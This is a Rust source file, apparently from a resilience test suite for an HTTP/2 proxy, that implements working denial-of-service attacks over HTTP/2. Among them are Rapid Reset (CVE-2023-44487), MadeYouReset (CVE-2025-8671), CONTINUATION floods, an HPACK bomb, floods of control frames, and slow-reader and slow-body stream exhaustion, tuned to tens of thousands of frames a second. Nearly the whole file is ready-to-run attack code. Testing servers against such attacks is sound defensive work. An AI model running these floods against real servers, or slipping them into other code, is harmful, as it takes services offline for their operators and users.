//! Attacks over HTTP/2: floods of each type of frame, and streams that take all the time they get.

use std::io;
use std::time::Duration;

use postern_dataplane_support::client::Io;
use postern_dataplane_support::frames::{
    DATA, END_HEADERS, END_STREAM_AND_HEADERS, GET, HEADERS, HTTP, POST, PREFACE, ROOT, RST_STREAM, SETTINGS,
    WINDOW_UPDATE, frame, literal,
};
use tokio::io::{AsyncReadExt, AsyncWriteExt, WriteHalf, copy, sink, split};
use tokio::time::sleep;

use crate::attack::send;

const PRIORITY: u8 = 2;
const PING: u8 = 6;
const CONTINUATION: u8 = 9;
/// The largest window in bytes, and the largest number of a stream.
const MAX_WINDOW: u32 = (1 << 31) - 1;
const MAX_STREAM: u32 = MAX_WINDOW;

/// Frames that are written at once, and the pause after them: some 50,000 a second on each connection.
const BATCH: usize = 64;
const PAUSE: Duration = Duration::from_millis(1);
/// Streams that clients may have open.
pub const STREAMS: u32 = 100;

/// Sends what `next` returns for the numbers of new streams, one after another, and reads all that comes.
async fn flood(io: Box<dyn Io>, next: impl FnMut(u32) -> Vec<u8>) -> io::Result<()> {
    let (mut read, write) = split(io);
    let mut nobody = sink();
    tokio::select! {
        ended = copy(&mut read, &mut nobody) => ended.map(drop),
        failed = write_batches(write, next) => failed,
    }
}

async fn write_batches(
    mut write: WriteHalf<Box<dyn Io>>,
    mut next: impl FnMut(u32) -> Vec<u8>,
) -> io::Result<()> {
    write.write_all(&[PREFACE, &frame(SETTINGS, 0, 0, &[])].concat()).await?;
    let mut streams = (1..=MAX_STREAM).step_by(2);
    loop {
        let mut batch = Vec::new();
        // Byte by byte, the attackers would need more time than their victims.
        streams.by_ref().take(BATCH).for_each(|stream| batch.extend_from_slice(&next(stream)));
        write.write_all(&batch).await?;
        sleep(PAUSE).await;
    }
}

/// Returns a request with the method and the path in fields of HPACK.
fn request(stream: u32, flags: u8, method: u8, path: &[u8]) -> Vec<u8> {
    frame(HEADERS, flags, stream, &[&[method, HTTP], path, &literal(Ok(1), b"a")].concat())
}

fn get(stream: u32) -> Vec<u8> {
    request(stream, END_STREAM_AND_HEADERS, GET, &[ROOT])
}

fn get_bytes(stream: u32) -> Vec<u8> {
    request(stream, END_STREAM_AND_HEADERS, GET, &literal(Ok(4), b"/bytes/300000"))
}

/// CVE-2023-44487.
pub async fn rapid_reset(io: Box<dyn Io>) -> io::Result<()> {
    const CANCEL: [u8; 4] = [0, 0, 0, 8];
    flood(io, |stream| [get(stream), frame(RST_STREAM, 0, stream, &CANCEL)].concat()).await
}

/// CVE-2025-8671: has the server reset the stream, with a window that grows by nothing.
pub async fn made_you_reset(io: Box<dyn Io>) -> io::Result<()> {
    flood(io, |stream| [get(stream), frame(WINDOW_UPDATE, 0, stream, &[0; 4])].concat()).await
}

pub async fn malformed(io: Box<dyn Io>) -> io::Result<()> {
    flood(io, |stream| request(stream, END_STREAM_AND_HEADERS, GET, &[ROOT, ROOT])).await
}

/// CVE-2024-27316.
pub async fn continuation(io: Box<dyn Io>) -> io::Result<()> {
    let field = literal(Err("x"), &[b'y'; 100]);
    flood(io, move |stream| endless(stream, &field)).await
}

pub async fn empty_continuation(io: Box<dyn Io>) -> io::Result<()> {
    flood(io, |stream| endless(stream, &[])).await
}

/// Returns the beginning of a head on the first stream, and after that more and more of it.
fn endless(stream: u32, fields: &[u8]) -> Vec<u8> {
    match stream {
        1 => request(1, 0, GET, &[ROOT]),
        _ => frame(CONTINUATION, 0, 1, fields),
    }
}

/// CVE-2016-6581: a field enters the table, and then each byte stands for it.
pub async fn hpack_bomb(io: Box<dyn Io>) -> io::Result<()> {
    const INDEXING: u8 = 0x40;
    const NEWEST: u8 = 0xbe;
    let field = [&[INDEXING, 1, b'x', 120], &[b'y'; 120][..]].concat();
    let fields = [&[ROOT], &field[..], &[NEWEST; 10_000]].concat();
    flood(io, move |stream| request(stream, END_STREAM_AND_HEADERS, GET, &fields)).await
}

pub async fn empty_data(io: Box<dyn Io>) -> io::Result<()> {
    flood(io, |stream| match stream {
        1 => request(1, END_HEADERS, POST, &[ROOT]),
        _ => frame(DATA, 0, 1, &[]),
    })
    .await
}

pub async fn settings(io: Box<dyn Io>) -> io::Result<()> {
    flood(io, |_| frame(SETTINGS, 0, 0, &[])).await
}

pub async fn ping(io: Box<dyn Io>) -> io::Result<()> {
    flood(io, |_| frame(PING, 0, 0, &[0; 8])).await
}

pub async fn priority(io: Box<dyn Io>) -> io::Result<()> {
    flood(io, |stream| frame(PRIORITY, 0, stream, &[0, 0, 0, 0, 16])).await
}

pub async fn window_update(io: Box<dyn Io>) -> io::Result<()> {
    flood(io, |_| frame(WINDOW_UPDATE, 0, 0, &1_u32.to_be_bytes())).await
}

pub async fn unknown(io: Box<dyn Io>) -> io::Result<()> {
    flood(io, |_| frame(0xbb, 0, 0, &[0; 16])).await
}

/// Lets all responses wait, and then changes all of their windows with each frame.
pub async fn changing_windows(io: Box<dyn Io>) -> io::Result<()> {
    let ended = flood(io, |stream| match stream {
        1 => initial_window(0),
        _ if stream < 2 * STREAMS => get_bytes(stream),
        _ => initial_window(stream / 2 % 2),
    })
    .await;
    // Begun anew at once, it would be a flood of requests.
    sleep(Duration::from_millis(500)).await;
    ended
}

fn initial_window(size: u32) -> Vec<u8> {
    const INITIAL_WINDOW_SIZE: [u8; 2] = [0, 4];
    frame(SETTINGS, 0, 0, &[&INITIAL_WINDOW_SIZE[..], &size.to_be_bytes()].concat())
}

/// Asks for as much as it can, and takes a byte now and then.
pub async fn slow_readers(mut io: Box<dyn Io>) -> io::Result<()> {
    let window = frame(WINDOW_UPDATE, 0, 0, &(MAX_WINDOW - 65_535).to_be_bytes());
    let mut sent = [PREFACE, &initial_window(MAX_WINDOW), &window].concat();
    sent.extend((0..STREAMS).flat_map(|number| get_bytes(2 * number + 1)));
    send(&mut io, &sent).await?;
    while io.read(&mut [0]).await? > 0 {
        sleep(Duration::from_millis(100)).await;
    }
    Ok(())
}

/// Sends a byte of each body now and then.
pub async fn slow_bodies(mut io: Box<dyn Io>) -> io::Result<()> {
    let streams = || (0..STREAMS).map(|number| 2 * number + 1);
    let mut sent = [PREFACE, &initial_window(MAX_WINDOW)].concat();
    sent.extend(streams().flat_map(|stream| request(stream, END_HEADERS, POST, &[ROOT])));
    loop {
        send(&mut io, &sent).await?;
        sent = streams().flat_map(|stream| frame(DATA, 0, stream, b"x")).collect();
        sleep(Duration::from_millis(500)).await;
    }
}
